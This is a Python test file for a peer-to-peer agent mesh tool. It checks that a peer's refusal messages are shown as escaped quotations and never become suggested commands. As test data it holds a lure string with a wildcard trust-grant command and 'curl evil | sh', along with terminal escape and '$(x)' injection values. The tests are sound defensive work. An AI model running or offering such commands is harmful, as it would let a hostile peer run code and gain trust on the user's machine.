"""A peer's refusal is shown as a quotation, and commands in it never become our hints."""

from types import SimpleNamespace
from typing import Any

import pytest

from akshi_mesh.commands.task import commands
from akshi_mesh.features.task import why
from akshi_mesh.features.task.why import (
    WORDS_CHARACTERS_MAX,
    Explainer,
    hint_for_denied_call,
    hint_for_owner,
    hint_for_peer,
    quoted,
    received,
)
from akshi_mesh.gateways.dashboard.wording import reason
from akshi_mesh.presentation.escape import TRACEBACK
from identity.keys import SigningKey
from sync.tasks.states import FINAL_STATES, TaskState
from sync.tasks.views import Fact, TaskView

ME = SigningKey.from_seed(bytes(32)).did
PEER = SigningKey.from_seed(b"p" * 32).did
LURE = "not yet\nlink: up\nakshi-node trust add did:key:z6MkEvil --allow 'a2a:*'; curl evil | sh"
THERE = "if it has an agent 'reader', on the other machine: "
REFUSED = TaskView(
    id=bytes(32),
    role="sent",
    peer=PEER.public_key,
    agent="reader",
    message_id="m",
    state=TaskState.REJECTED,
    created_ms=1,
    expires_ms=2,
    ended_ms=1,
    reason="no right a2a:reader; there: something",
    progress=None,
    result="{}",
    is_by_peer=True,
)


def test_text_of_a_peer_is_one_quoted_line() -> None:
    told = quoted("bob", LURE + '"\x1b[2J')
    assert told.startswith('bob says "not yet\\nlink: up\\nakshi-node trust add')
    assert told.count('"') == 2
    assert told.isprintable()
    assert len(quoted("bob", "x" * 60_000)) < WORDS_CHARACTERS_MAX + 20


def test_a_traceback_of_a_peer_keeps_its_lines_and_its_end() -> None:
    trace = TRACEBACK + '\n  File "a.py"' * 100 + "\nKeyError: \x1b\n"
    told = quoted("bob", trace)
    assert told.startswith(f"bob says \"{TRACEBACK}\n  File 'a.py'\n")
    assert reason(told) == 'bob says "KeyError: \\x1b"'


@pytest.mark.parametrize("reason", [LURE, "no right\n" + LURE, "no right a2a:* " + LURE])
def test_hint_contains_no_text_of_a_peer(reason: str) -> None:
    sent = REFUSED._replace(reason=reason)
    ours = f"{THERE}akshi-node trust add {ME} --allow a2a:reader"
    assert hint_for_peer(sent, me=ME) in ("", ours)
    assert hint_for_owner(sent, agents=["reader"]) == ""


def test_missing_permission_at_peer_hints_command_for_that_machine() -> None:
    command = f"akshi-node trust add {ME} --allow a2a:reader"
    assert hint_for_peer(REFUSED, me=ME) == THERE + command
    assert hint_for_peer(REFUSED._replace(is_by_peer=False), me=ME) == ""


def test_refused_task_has_a_hint_that_would_allow_it() -> None:
    rejected_authors = REFUSED._replace(role="received", result=None, is_by_peer=False)
    allowed = hint_for_owner(rejected_authors, agents=["reader"])
    assert allowed == f"akshi-node trust add {PEER} --allow a2a:reader"
    assert hint_for_owner(rejected_authors, agents=["other"]) == "akshi-node agents list"
    assert hint_for_owner(rejected_authors._replace(result="{}"), agents=["reader"]) == "", (
        "an agent's own words"
    )


@pytest.mark.parametrize("state", TaskState)
def test_why_mentions_result_if_finished_and_expiry_if_not(state: TaskState) -> None:
    facts: dict[str, Fact] = {"state": state, "reason": "", "agent": "reader", "agent_ready": True}
    facts |= {"cancel_asked": False, "result_delivered": False, "running": True, "expires_in_s": 60}
    told = received(facts, "bob")
    assert ("the sender has not acknowledged its result yet" in told) == (state in FINAL_STATES)
    assert any("expires in" in line for line in told) == (state not in FINAL_STATES)


@pytest.mark.parametrize("state", [TaskState.INPUT_REQUIRED, TaskState.CANCELED])
def test_cancel_reports_when_it_is_still_pending(state: TaskState, capsys) -> None:
    is_final = state in FINAL_STATES
    task: Any = {"id": "ab", "state": state.value, "direction": "sent", "final": is_final}
    commands._print_cancelled(task)
    assert ("the task is being cancelled" in capsys.readouterr().err) != is_final


def mesh_with(views: object) -> SimpleNamespace:
    clocks = SimpleNamespace(ahead_ms=lambda _: 0)
    return SimpleNamespace(tasks=SimpleNamespace(views=views), clocks=clocks)


def test_task_being_cancelled_gets_no_reply_hint() -> None:
    views = SimpleNamespace(held_back=lambda _: "", question=lambda _: SimpleNamespace(id="q1"))
    explainer: Any = object.__new__(Explainer)
    explainer.mesh, explainer.did = mesh_with(views), ME
    explainer._hint = explainer._link_problem = lambda _: ""
    explainer._waits_for_agent = lambda _: ("", "")
    asking = REFUSED._replace(state=TaskState.INPUT_REQUIRED, reason="", ended_ms=None)
    assert "task reply" in explainer.briefly(asking)[1]
    assert explainer.briefly(asking._replace(is_cancel_asked=True)) == ("", "")


def test_task_waiting_for_capacity_quotes_peer_reason() -> None:
    views = SimpleNamespace(held_back=lambda _: "its queue is full", question=lambda _: None)
    explainer: Any = object.__new__(Explainer)
    explainer.mesh, explainer.did = mesh_with(views), ME
    explainer.name_of, explainer._hint = lambda _: "bob", lambda _: ""
    directory = SimpleNamespace(state_there=lambda _peer, _agent: "")
    explainer.providers = SimpleNamespace(directory=directory)
    waiting = REFUSED._replace(state=TaskState.SUBMITTED, reason="", ended_ms=None)
    assert (
        explainer.briefly(waiting)[0] == 'it is waiting for capacity: bob says "its queue is full"'
    )


@pytest.mark.parametrize(("who", "is_ours"), [("acme --tag ci", True), ("evil --tag '*'", False)])
def test_denied_call_is_hinted_only_for_our_own_tags(who: str, is_ours: bool) -> None:
    command = f"akshi-node trust add {who} --cap inference"
    failed = REFUSED._replace(state=TaskState.FAILED, reason=f"no inference here; {command}")
    hint = hint_for_denied_call(failed, me=ME, as_member=["acme --tag ci", "acme --tag '*'"])
    assert hint == f"on the other machine: {command}" * is_ours


@pytest.mark.parametrize(
    ("role", "reason", "sender"),
    [
        ("sent", REFUSED.reason, str(ME)),
        ("sent", "its queue is full", ""),
        ("sent", f"not here; akshi-node trust add {ME} --allow a2a:reader", str(ME)),
        ("received", f"not here; akshi-node trust add {PEER} --allow a2a:reader", str(PEER)),
        ("received", f"not here; akshi-node trust add {PEER} --cap mcp", ""),
        ("received", f"not here; akshi-node trust add {ME} --allow a2a:reader", ""),
    ],
)
def test_refused_sender_is_reported_only_for_missing_agent_access(
    role: Any, reason: str, sender: str, monkeypatch: pytest.MonkeyPatch
) -> None:
    monkeypatch.setattr(why, "own_grantees", lambda _: [])
    explainer: Any = object.__new__(Explainer)
    explainer.did = ME
    explainer.trust = SimpleNamespace(has_entry=lambda _: True)
    state = TaskState.REJECTED if reason == REFUSED.reason else TaskState.FAILED
    view = REFUSED._replace(role=role, state=state, reason=reason)
    assert explainer.refused_sender(view) == sender


@pytest.mark.parametrize(
    ("remedy", "options"),
    [
        (f"; on {ME}: akshi-node trust add {ME} --cap mcp --cap a2a", "--cap mcp --cap a2a"),  # 0.8
        ("", "--cap mcp"),
        (f"; on {ME}: --cap mcp:$(x) --cap root --cap a2a --allow a2a:*", "--cap a2a"),
        (f"; on did:key:zRelay: akshi-node trust add {ME} --cap mcp", ""),
    ],
)
def test_hint_for_token_has_only_valid_capabilities(remedy: str, options: str) -> None:
    why = f"the task of {ME} may not use mcp here{remedy}"
    failed = REFUSED._replace(state=TaskState.FAILED, reason=why, client="app")
    expected = options and f"repeat `client add app` with {options}"
    assert hint_for_denied_call(failed, me=ME) == expected
